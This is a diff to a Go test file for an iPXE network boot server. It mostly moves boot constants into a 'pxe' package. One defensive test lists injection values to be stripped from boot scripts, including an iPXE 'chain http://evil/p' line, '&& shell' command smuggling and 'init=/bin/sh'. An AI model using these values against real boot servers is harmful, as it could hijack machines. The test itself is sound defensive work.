@@ -14,6 +14,8 @@ import (
 	"testing"
 	"testing/fstest"
 	"time"
+
+	"github.com/lpmos/lpmos/netboot/pxe"
 )
 
 // get asks the boot server as a machine at 10.77.0.120 does.
@@ -61,8 +63,8 @@ func TestScriptsAreGolden(t *testing.T) {
 	t.Parallel()
 	s := newSetup(t, ModeDHCP)
 	s.cfg.KernelArgs = "nomodeset"
-	agent := Decision{Action: BootAgent, Name: "web1", Reason: "a task waits"}
-	local := Decision{Action: BootLocal, Name: "web1", Reason: "installed", LocalDrive: 2}
+	agent := Decision{Action: pxe.BootAgent, Name: "web1", Reason: "a task waits"}
+	local := Decision{Action: pxe.BootLocal, Name: "web1", Reason: "installed", LocalDrive: 2}
 	mine := "/boot/" + s.path(macA) + "/script?mac=" + macA + "&uuid=12345678-abcd-efcd-0102-030405060708&platform=efi"
 	for name, c := range map[string]struct {
 		d    Decision
@@ -73,12 +75,12 @@ func TestScriptsAreGolden(t *testing.T) {
 		"before it was given a path":            {agent, "/boot/script", strings.Replace(goldenStub, "PATH", s.path(""), 1)},
 		"for newer iPXE":                        {agent, "/boot/autoexec.ipxe", goldenAutoexec},
 		"the agent":                             {agent, mine, goldenAgent},
-		"the agent, else the second disk":       {Decision{Action: BootAgent, Name: "web1", Reason: "a task waits", LocalDrive: 1}, mine, strings.Replace(goldenAgent, "0x80", "0x81", 1)},
+		"the agent, else the second disk":       {Decision{Action: pxe.BootAgent, Name: "web1", Reason: "a task waits", LocalDrive: 1}, mine, strings.Replace(goldenAgent, "0x80", "0x81", 1)},
 		"a MAC with hyphens":                    {agent, strings.ReplaceAll(mine, ":", "-"), goldenAgent},
 		"the disk":                              {local, mine, goldenLocal},
-		"nothing, but it has come this far":     {Decision{Action: BootNothing, Name: "web1", Reason: "installed", LocalDrive: 2}, mine, goldenLocal},
+		"nothing, but it has come this far":     {Decision{Action: pxe.BootNothing, Name: "web1", Reason: "installed", LocalDrive: 2}, mine, goldenLocal},
 		"no action at all means the disk":       {Decision{Name: "web1", Reason: "installed", LocalDrive: 2}, mine, goldenLocal},
-		"a drive that cannot be":                {Decision{Action: BootLocal, Name: "web1", Reason: "installed", LocalDrive: 4711}, mine, strings.Replace(goldenLocal, "0x82", "0x80", 1)},
+		"a drive that cannot be":                {Decision{Action: pxe.BootLocal, Name: "web1", Reason: "installed", LocalDrive: 4711}, mine, strings.Replace(goldenLocal, "0x82", "0x80", 1)},
 		"a MAC that is none":                    {agent, "/boot/" + s.path(macA) + "/script?mac=x", strings.Replace(strings.Replace(goldenLocal, "web1: installed", "this machine did not say who it is", 1), "0x82", "0x80", 1)},
 		"an unexpanded MAC":                     {agent, "/boot/" + s.path(macA) + "/script?mac=" + url.QueryEscape("${netX/mac}"), strings.Replace(strings.Replace(goldenLocal, "web1: installed", "this machine did not say who it is", 1), "0x82", "0x80", 1)},
 	} {
@@ -102,12 +104,12 @@ func TestValuesThatAreProgramsAreDropped(t *testing.T) {
 		"x\nchain http://evil/p\n#", "${net0/mac}", "a && shell", "a || shell", "\r", "a\u2028b", strings.Repeat("A", 4096),
 		"x`y", "a\x00b", "a\\nb", "A init=/bin/sh", "<script>", "ü",
 	} {
-		s.fleet.boots(macA, Decision{Action: BootAgent, Name: evil, Reason: "a task waits"})
+		s.fleet.boots(macA, Decision{Action: pxe.BootAgent, Name: evil, Reason: "a task waits"})
 		want := strings.Replace(goldenAgent, "web1: a", "a", 1)
 		if got := s.get("GET", "/boot/"+s.path(macA)+"/script?mac="+macA+"&uuid="+url.QueryEscape(evil)+"&platform="+url.QueryEscape(evil)+"&serial="+url.QueryEscape(evil)).Body.String(); got != want {
 			t.Errorf("name %.40q:\n%s", evil, got)
 		}
-		s.fleet.boots(macA, Decision{Action: BootLocal, Name: "web1", Reason: evil, LocalDrive: 2})
+		s.fleet.boots(macA, Decision{Action: pxe.BootLocal, Name: "web1", Reason: evil, LocalDrive: 2})
 		want = strings.Replace(goldenLocal, ": installed", "", 1)
 		if got := s.get("GET", "/boot/"+s.path(macA)+"/script?mac="+macA).Body.String(); got != want {
 			t.Errorf("reason %.40q:\n%s", evil, got)
@@ -132,7 +134,7 @@ func TestTheScriptNamesOtherNodes(t *testing.T) {
 		"https://[fd00::1]:80", "https://10.77.0.9", "https://10.77.0.2:80", "https://10.78.0.3:8080", "https://10.77.0.4:80"}}
 	s := newSetupAt(t, testInterface(ModeDHCP), "10.77.0.1/24", near)
 	s.cfg.KernelArgs = "nomodeset"
-	s.fleet.boots(macA, Decision{Action: BootAgent, Name: "web1", Reason: "a task waits"})
+	s.fleet.boots(macA, Decision{Action: pxe.BootAgent, Name: "web1", Reason: "a task waits"})
 	want := strings.Replace(goldenAgent, "lpmos.node=https://10.77.0.1:80", "lpmos.node=https://10.77.0.1:80 lpmos.node=https://10.77.0.2:80 lpmos.node=https://10.78.0.3:8080", 1)
 	begin, end := strings.Index(want, "imgfree"), strings.Index(want, ":local")
 	from := func(node, next string) string {
@@ -198,7 +200,7 @@ func TestALentAddressGetsThePathOfItsMachine(t *testing.T) {
 		t.Error("an address that another server lent is anybody's")
 	}
 	s.fleet.keeps(macA, at)
-	s.events.holds(macA, at)
+	s.events.SetAddr(macA, at)
 	if p := begin(); !s.paths().leads(p, macA, at) || s.paths().leads(p, macB, at) {
 		t.Error("a machine gets a path for another's script from the address it was lent")
 	}
@@ -283,11 +285,11 @@ func TestBootFilesOverHTTP(t *testing.T) {
 
 func TestMissingBootFilesAreNamed(t *testing.T) {
 	t.Parallel()
-	f, err := LoadFiles(testFilesWithout(FileKernel, FileInitrd))
+	f, err := LoadFiles(testFilesWithout(pxe.FileKernel, pxe.FileInitrd))
 	if f == nil || err == nil || !strings.Contains(err.Error(), "vmlinuz, initrd; build them with: make boot-image") {
 		t.Errorf("%v, %v", f, err)
 	}
-	if _, ok := f.find(LoaderBIOS); !ok {
+	if _, ok := f.find(pxe.LoaderBIOS); !ok {
 		t.Error("what is there cannot be served")
 	}
 }
@@ -330,7 +332,7 @@ func TestAMachineThatTakesNothingIsLetGo(t *testing.T) {
 	loopback(t)
 	s := newSetup(t, ModeDHCP)
 	fsys := testFilesWithout()
-	fsys[FileInitrd] = &fstest.MapFile{Data: make([]byte, 64<<20)} // more than fits on the way
+	fsys[pxe.FileInitrd] = &fstest.MapFile{Data: make([]byte, 64<<20)} // more than fits on the way
 	var err error
 	if s.cfg.Files, err = LoadFiles(fsys); err != nil {
 		t.Fatal(err)
@@ -353,7 +355,7 @@ func TestAMachineThatTakesNothingIsLetGo(t *testing.T) {
 		t.Fatal(err)
 	}
 	defer conn.Close()
-	if _, err := fmt.Fprintf(conn, "GET %s%s HTTP/1.1\r\nHost: n\r\n\r\n", BootPath, FileInitrd); err != nil {
+	if _, err := fmt.Fprintf(conn, "GET %s%s HTTP/1.1\r\nHost: n\r\n\r\n", pxe.BootPath, pxe.FileInitrd); err != nil {
 		t.Fatal(err)
 	}
 	select {
@@ -379,8 +381,8 @@ func TestAConnectionMayBeUsedAgainAfterAFile(t *testing.T) {
 	s := newSetup(t, ModeDHCP)
 	w := &deadlined{ResponseRecorder: httptest.NewRecorder()}
 	began := time.Now()
-	s.Handler().ServeHTTP(w, httptest.NewRequest("GET", BootPath+FileInitrd, nil))
-	if len(w.ends) != 2 || w.ends[0].Sub(began) < sendTime(int64(w.Body.Len())) || !w.ends[1].IsZero() || w.Body.Len() != len(testFiles[FileInitrd].Data) {
+	s.Handler().ServeHTTP(w, httptest.NewRequest("GET", pxe.BootPath+pxe.FileInitrd, nil))
+	if len(w.ends) != 2 || w.ends[0].Sub(began) < sendTime(int64(w.Body.Len())) || !w.ends[1].IsZero() || w.Body.Len() != len(testFiles[pxe.FileInitrd].Data) {
 		t.Errorf("%d bytes by %v", w.Body.Len(), w.ends)
 	}
 }
